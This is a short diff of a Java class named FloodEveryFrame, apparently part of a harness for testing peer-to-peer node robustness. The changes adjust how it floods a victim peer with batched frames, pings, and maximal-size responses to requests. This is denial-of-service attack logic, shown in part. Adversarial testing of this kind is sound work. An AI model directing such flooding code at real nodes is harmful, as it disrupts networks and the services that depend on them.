@@ -74,7 +74,7 @@ final class FloodEveryFrame implements FloodAttack {
       Thread.ofPlatform()
           .daemon()
           .name("flood-reader")
-          .start(() -> answerRequests(connection, session));
+          .start(() -> answerRequestsWithLargestFrames(connection, session));
     }
     for (int kinds = ThreadLocalRandom.current().nextInt(KINDS_PER_CONNECTION + 1);
         kinds > 0;
@@ -103,7 +103,7 @@ final class FloodEveryFrame implements FloodAttack {
   private void sendBatch(WireClient connection, AttackSession session, byte[] frame)
       throws IOException, InterruptedException {
     int copies = Math.ceilDiv(MIN_BATCH_BYTES, frame.length);
-    connection.write(FloodBatch.of(chain.requests()).bytes());
+    connection.write(FloodBatch.of(chain.requestsForLastProposal()).bytes());
     connection.write(FloodBatch.of(Stream.generate(() -> frame).limit(copies), copies).bytes());
     connection.send(new PeerMessage.Ping(copies));
     session.throttle(frame.length);
@@ -111,7 +111,7 @@ final class FloodEveryFrame implements FloodAttack {
   }
 
   /** Answers each request of the victim with the largest response, which it now has to accept. */
-  private void answerRequests(WireClient connection, AttackSession session) {
+  private void answerRequestsWithLargestFrames(WireClient connection, AttackSession session) {
     try {
       while (true) {
         FrameRead.Whole frame = connection.readFrame();
